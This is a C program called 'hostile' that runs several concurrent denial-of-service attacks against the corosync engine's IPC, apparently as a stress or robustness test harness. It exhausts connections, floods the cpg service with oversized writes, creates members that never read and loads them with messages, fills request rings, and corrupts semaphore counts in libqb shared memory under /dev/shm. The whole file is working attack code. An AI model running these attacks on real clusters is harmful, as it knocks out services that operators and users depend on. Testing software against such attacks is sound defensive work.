/* Runs several denial-of-service attacks on the engine's IPC concurrently, until killed.
 *
 *   hostile REFUSED ALLOWED GROUP   two user ids; the engine accepts only the second
 *
 * Reports "ready" when all attacks have started.
 */
#define _GNU_SOURCE
#include <corosync/cpg.h>
#include <dirent.h>
#include <errno.h>
#include <fcntl.h>
#include <signal.h>
#include <stdint.h>
#include <stdio.h>
#include <stdlib.h>
#include <string.h>
#include <sys/prctl.h>
#include <sys/resource.h>
#include <sys/socket.h>
#include <sys/un.h>
#include <sys/wait.h>
#include <unistd.h>

#define SILENT 4000
#define FLOODED 32
#define HUNG 12
#define REQUESTS 20000
#define SEMAPHORE 8208

static struct cpg_name group;
static char bytes[100000];

static int connect_service(const char *service)
{
	struct sockaddr_un address = {.sun_family = AF_UNIX};
	int fd = socket(AF_UNIX, SOCK_STREAM | SOCK_NONBLOCK | SOCK_CLOEXEC, 0);
	strcpy(address.sun_path + 1, service);
	if (fd >= 0 && connect(fd, (struct sockaddr *)&address, sizeof address) != 0) {
		close(fd);
		return -1;
	}
	return fd;
}

/* Opens as many idle connections as possible, and reopens those that the engine closes. */
static void silent(void)
{
	static int fds[SILENT];
	for (int i = 0;; i = (i + 1) % SILENT) {
		char byte;
		if (fds[i] > 0 && recv(fds[i], &byte, 1, MSG_DONTWAIT) == -1 && errno == EAGAIN)
			continue;
		if (fds[i] > 0)
			close(fds[i]);
		fds[i] = connect_service("cmap");
	}
}

/* Requests connections that are rejected, and keeps writing. */
static void flood(void)
{
	uint32_t request[] = {(uint32_t)-1, 0, 24, 0, 1 << 20, 0};
	int fds[FLOODED];
	memcpy(bytes, request, sizeof request);
	for (;;) {
		for (int i = 0; i < FLOODED; i++)
			fds[i] = connect_service("cpg");
		for (int i = 0; i < FLOODED; i++) {
			while (fds[i] >= 0 && (send(fds[i], bytes, sizeof bytes, MSG_NOSIGNAL) >= 0 || errno == EAGAIN))
				;
			if (fds[i] >= 0)
				close(fds[i]);
		}
	}
}

static cpg_handle_t join(void)
{
	cpg_callbacks_t callbacks = {0};
	cpg_handle_t handle;
	while (cpg_initialize(&handle, &callbacks) != CS_OK)
		usleep(1000);
	while (cpg_join(handle, &group) != CS_OK)
		usleep(1000);
	return handle;
}

/* A member that never reads. */
static void hang(void)
{
	join();
	for (;;)
		pause();
}

/* Sends messages to the members that never read. */
static void send_load(void)
{
	cpg_handle_t handle = join();
	struct iovec iov = {bytes, sizeof bytes};
	for (;;) {
		cpg_mcast_joined(handle, CPG_TYPE_AGREED, &iov, 1);
		if (cpg_dispatch(handle, CS_DISPATCH_ALL) != CS_OK)
			handle = join();
	}
}

/* Successive clients that exit with a full request ring. */
static void hang_up(void)
{
	struct iovec iov = {bytes, 1};
	for (;;) {
		pid_t pid = fork();
		if (pid == 0) {
			cpg_handle_t handle = join();
			for (int i = 0; i < REQUESTS; i++)
				cpg_mcast_joined(handle, CPG_TYPE_AGREED, &iov, 1);
			_exit(0);
		}
		waitpid(pid, NULL, 0);
	}
}

/* Clients that signal requests without writing them. */
static void miscount(void)
{
	static const uint32_t counts[] = {0x80000000u, 0xffffffffu, 1, 0x7fffffff};
	for (int i = 0;; i++) {
		cpg_handle_t handle = join();
		DIR *shm = opendir("/dev/shm");
		struct dirent *entry;
		int engine, client;
		while ((entry = readdir(shm)) != NULL) {
			char path[600];
			int fd;
			snprintf(path, sizeof path, "/dev/shm/%s/qb-request-cpg-header", entry->d_name);
			if (sscanf(entry->d_name, "qb-%d-%d-", &engine, &client) == 2 && client == getpid() && (fd = open(path, O_RDWR)) >= 0) {
				if (pwrite(fd, &counts[i % 4], sizeof counts[0], SEMAPHORE) < 0)
					perror("pwrite");
				close(fd);
			}
		}
		closedir(shm);
		usleep(1500000);
		cpg_finalize(handle);
	}
}

static void begin(void (*what)(void), uid_t uid)
{
	if (fork() != 0)
		return;
	/* Must come after the user id change, which resets this setting. */
	if (setresgid(uid, uid, uid) != 0 || setresuid(uid, uid, uid) != 0 || prctl(PR_SET_PDEATHSIG, SIGKILL) != 0)
		_exit(1);
	what();
}

int main(int argc, char **argv)
{
	struct rlimit descriptors;
	if (argc != 4) {
		fprintf(stderr, "hostile: wrong arguments\n");
		return 2;
	}
	uid_t refused = atoi(argv[1]), allowed = atoi(argv[2]);
	group.length = strlen(argv[3]);
	strcpy(group.value, argv[3]);
	getrlimit(RLIMIT_NOFILE, &descriptors);
	descriptors.rlim_cur = descriptors.rlim_max;
	setrlimit(RLIMIT_NOFILE, &descriptors);
	begin(silent, refused);
	begin(flood, refused);
	for (int i = 0; i < HUNG; i++)
		begin(hang, allowed);
	begin(send_load, allowed);
	begin(hang_up, allowed);
	begin(miscount, allowed);
	puts("ready");
	fflush(stdout);
	while (wait(NULL) > 0)
		;
	puts("one has ended");
	return 1;
}
